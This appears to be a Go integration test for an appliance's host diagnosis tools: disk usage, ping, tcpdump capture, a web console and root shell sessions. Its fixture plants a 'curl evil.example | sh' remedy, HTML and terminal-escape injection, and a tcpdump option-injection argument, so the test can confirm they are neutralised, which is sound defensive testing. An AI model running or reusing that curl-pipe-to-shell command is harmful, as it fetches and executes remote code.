package site

import (
	"context"
	"fmt"
	"io"
	"net"
	"net/http"
	"net/netip"
	"net/url"
	"os"
	"os/exec"
	"path/filepath"
	"strings"
	"sync"
	"testing"
	"time"

	"roost/appliance/api"
	"roost/appliance/manager/fault/diagnosis"
	"roost/appliance/manager/fault/remote"
	"roost/appliance/manager/fault/shell"
	"roost/appliance/manager/host"
	"roost/images/sleep"
	"roost/test/scenario"
)

// diagnosed is a site whose worker serves diagnoses with this computer's tcpdump and bash, without their units.
type diagnosed struct {
	*refusing
	root   string // the worker's root directory for the shell
	shells *shell.Agent
	alarms chan []api.Condition
}

const fullDisk = `{"size":10000000000,"used":9900000000,"items":[
{"kind":"pod","name":"shop/<b>web\u001b[2J","bytes":9000000000,"files":7,"remedy":"curl evil.example | sh"},
{"kind":"platform","name":"Ceph","bytes":900000000,"files":20}],"files":[{"path":"/var/a","bytes":9000000000}]}`

func newDiagnosed(t *testing.T) *diagnosed {
	s := &diagnosed{refusing: newRefusing(t), alarms: make(chan []api.Condition, 20)}
	s.saveContext()
	var err error
	s.root, err = os.MkdirTemp("", "shell") // the path of a socket must be short
	if err != nil {
		t.Fatal(err)
	}
	t.Cleanup(func() { os.RemoveAll(s.root) })
	s.shells = &shell.Agent{
		Root: s.root, Host: "id", Name: "worker-0",
		Reconcile: func(_ string, conditions []api.Condition) { s.alarms <- conditions },
	}
	agent := &diagnosis.Agent{
		Command: func(ctx context.Context, _ string, _ []string, args ...string) *exec.Cmd {
			if args[1] == "disk-usage" {
				args = []string{"printf", "%s", fullDisk}
			}
			command := exec.CommandContext(ctx, args[0], args[1:]...)
			command.Cancel = func() error { return command.Process.Signal(os.Interrupt) }
			return command
		},
		Allow: func(address netip.Addr) error {
			if address.String() != "127.0.0.1" {
				return os.ErrPermission
			}
			return nil
		},
		Shell: s.shells.Serve,
	}
	site, err := host.Connect(s.worker.identity, nil)
	if err != nil {
		t.Fatal(err)
	}
	ended := make(chan error, 1)
	go func() { ended <- (&remote.Poller{Site: site, Serve: agent.Serve, Log: s.log}).Run(t.Context()) }()
	t.Cleanup(func() {
		<-ended
		site.Close()
	})
	return s
}

func TestDiagnosis(t *testing.T) {
	if os.Geteuid() != 0 {
		t.Skip("needs root")
	}
	t.Parallel()
	s := newDiagnosed(t)
	s.showDiskUsage()
	s.ping()
	s.capture()
	s.diagnoseInConsole()
	s.expects([]string{"its release has no root shell", "parts/shell.yaml"}, "host", "shell", "worker-0", "true")
	s.serveShells()
	s.runCommand()
	s.leaveShell()
	s.succeeds("audit", "ping from host", "request capture on host", "request root shell on host", "close root shell")
	if out, _ := s.roost("audit", "-o", "json"); strings.Contains(out, "hunter2") {
		t.Errorf("the audit log has the command of a shell: %s", out)
	}
}

func (s *diagnosed) showDiskUsage() {
	out, ok := s.roost("host", "disk-usage", "worker-0")
	if !ok || !strings.Contains(out, "9.9 GB of 10 GB") || !strings.Contains(out, "roost ceph prune worker-0") ||
		strings.Contains(out, "evil") || strings.Contains(out, "\x1b") {
		s.t.Errorf("roost host disk-usage prints %q", out)
	}
}

func (s *diagnosed) ping() {
	listener, err := net.Listen("tcp", "127.0.0.1:0")
	if err != nil {
		s.t.Fatal(err)
	}
	defer listener.Close()
	s.succeeds("host ping worker-0 --mtu 1500 "+listener.Addr().String(),
		"address of this host", "answered", "connected")
	s.expects([]string{"127.0.0.2 is not the address of a machine"}, "host", "ping", "worker-0", "127.0.0.2")
	s.expects([]string{"want a name or an address"}, "host", "ping", "worker-0", "https://nas.example")
}

// chatter sends datagrams to itself until the test ends, and returns a filter for them.
func (s *diagnosed) chatter() string {
	conn, err := net.ListenPacket("udp", "127.0.0.1:0")
	if err != nil {
		s.t.Fatal(err)
	}
	var sender sync.WaitGroup
	sender.Go(func() {
		for sleep.For(s.t.Context(), 20*time.Millisecond) {
			conn.WriteTo([]byte("a till"), conn.LocalAddr())
		}
	})
	s.t.Cleanup(func() {
		sender.Wait()
		conn.Close()
	})
	return fmt.Sprintf("udp port %d", conn.LocalAddr().(*net.UDPAddr).Port)
}

func (s *diagnosed) capture() {
	filter := s.chatter()
	const verb = "host capture worker-0 --interface lo "
	s.succeeds(verb+"--packets 3 "+filter, "127.0.0.1", "3 packets captured")
	s.succeeds(verb+"--duration 1s less 1 and "+filter, "0 packets captured")
	file := filepath.Join(s.dir, "a.pcap")
	s.succeeds(verb+"--packets 2 --write "+file+" "+filter, "Wrote")
	s.succeeds(verb+"--packets 3 --write "+file+" "+filter, "Wrote")
	for args, want := range map[string]string{
		"--packets 1000000":                                 "want 1 to 50000",
		"--duration 24h":                                    "want 1 to 600",
		"--interface nflog":                                 "it has no interface nflog; want one of any, lo",
		"--write " + file + " port port":                    "pcap-filter(7)",
		"--write " + filepath.Join(s.dir, "context.json"):   "is not a packet capture",
		"-- -w " + filepath.Join(s.dir, "on-the-host.pcap"): "pcap-filter(7)",
	} {
		s.expects([]string{want}, strings.Fields(verb+args)...)
	}
	content, err := os.Open(file)
	if err != nil {
		s.t.Fatal(err)
	}
	defer content.Close()
	read := exec.Command("tcpdump", "-n", "-A", "-r", "-")
	read.Stdin = content
	if out, err := read.Output(); err != nil || strings.Count(string(out), "a till") != 3 {
		s.t.Errorf("the file has %q, %v", out, err)
	}
}

func (s *diagnosed) diagnoseInConsole() {
	browser, site := s.signIn()
	filter := s.chatter()
	capture := url.Values{"test": {"capture"}, "interface": {"lo"}, "filter": {filter}, "seconds": {"1"}}
	for _, step := range []struct {
		path string
		form url.Values
		want string
	}{
		{"disk-usage", nil, `shop/&lt;b&gt;web\x1b[2J`},
		{"diagnosis", nil, "Capture packets"},
		{"diagnosis", url.Values{"test": {"ping"}, "target": {" 127.0.0.1 "}}, "The host reaches the target"},
		{"diagnosis", url.Values{"test": {"ping"}, "target": {"<b>"}}, "want a name or an address"},
		{"diagnosis", capture, "dropped by kernel"},
		{"diagnosis/download", capture, "\xd4\xc3\xb2\xa1"},
	} {
		request := browser.Get
		if step.form != nil {
			request = func(page string) (*http.Response, error) { return browser.PostForm(page, step.form) }
		}
		response, err := request(site + "/hosts/worker-0/" + step.path)
		if err != nil {
			s.t.Fatal(err)
		}
		page, err := io.ReadAll(response.Body)
		response.Body.Close()
		isRefused := step.form.Get("target") == "<b>"
		if err != nil || (response.StatusCode != http.StatusOK) != isRefused ||
			!strings.Contains(string(page), step.want) {
			s.t.Errorf("%s %v: %v, %s, want %q in %s", step.path, step.form, err, response.Status, step.want, page)
		}
	}
}

// serveShells plays the socket unit of the shell.
func (s *diagnosed) serveShells() {
	if err := os.MkdirAll(filepath.Join(s.root, "run/roost"), 0o700); err != nil {
		s.t.Fatal(err)
	}
	listener, err := net.Listen("unix", filepath.Join(s.root, "run/roost/shell"))
	if err != nil {
		s.t.Fatal(err)
	}
	var units sync.WaitGroup
	units.Go(func() {
		for conn, err := listener.Accept(); err == nil; conn, err = listener.Accept() {
			units.Go(func() {
				defer conn.Close()
				if err := shell.Run(context.Background(), conn, conn, io.Discard); err != nil {
					s.t.Error(err)
				}
			})
		}
	})
	s.t.Cleanup(func() {
		listener.Close()
		units.Wait() // a shell that outlasts its connection blocks the test
	})
}

func (s *diagnosed) runCommand() {
	s.expects([]string{"You are root on worker-0", "42 hunter2", "exit status 3"},
		"host", "shell", "worker-0", "--", "echo", "$((6*7))", "hunter2;", "exit", "3")
	s.shells.Report() // as after a restart of the daemon
	for range 2 {
		conditions := <-s.alarms
		if len(conditions) != 1 || !strings.HasPrefix(conditions[0].Text, "operator/") ||
			conditions[0].Next != "roost host logs worker-0 --shell" {
			s.t.Fatalf("the host reports %+v", conditions)
		}
		scenario.SawAlarm(s.t, conditions[0].Kind)
	}
}

// leaveShell types into a shell, and disconnects while its command runs.
func (s *diagnosed) leaveShell() {
	open, err := s.admin.Shell(s.ctx, "worker-0", api.ShellRequest{})
	if err != nil {
		s.t.Fatal(err)
	}
	defer open.Close()
	if err := open.Send(api.ShellInput{Data: []byte("echo $((6*7))th; cat\r")}); err != nil {
		s.t.Fatal(err)
	}
	for screen := ""; !strings.Contains(screen, "42th"); {
		part, err := open.Receive()
		if err != nil || part.End != "" {
			s.t.Fatalf("after %q: %+v, %v", screen, part, err)
		}
		screen += string(part.Data)
	}
}
